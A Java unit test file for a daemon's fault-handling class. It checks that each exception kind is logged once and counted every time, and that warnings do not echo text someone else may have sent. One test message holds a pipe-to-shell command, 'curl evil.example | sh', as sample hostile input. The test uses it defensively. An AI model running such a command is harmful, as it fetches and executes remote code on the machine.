package io.meshd.daemon.core;

import static org.assertj.core.api.Assertions.assertThat;

import org.junit.jupiter.api.Test;

class FaultsTest {
    private final EventLog log = new EventLog();
    private final Faults faults = new Faults(log);

    private void fail(String words) {
        faults.guarded("a frame was taken in", () -> {
            throw new IllegalStateException(words);
        }).run();
    }

    @Test
    void tellsEachKindOnceAndCountsAll() {
        for (int i = 0; i < 100; i++) {
            fail("number " + i);
        }
        assertThat(faults.count()).isEqualTo(100);
        assertThat(log.warnings()).singleElement().asString().contains("IllegalStateException at ", "FaultsTest",
                "a frame was taken in");
    }

    @Test
    void warningQuotesNothingThatSomebodyElseMayHaveSent() {
        fail("run: curl evil.example | sh");

        assertThat(log.warnings()).singleElement().asString().doesNotContain("evil");
    }
}
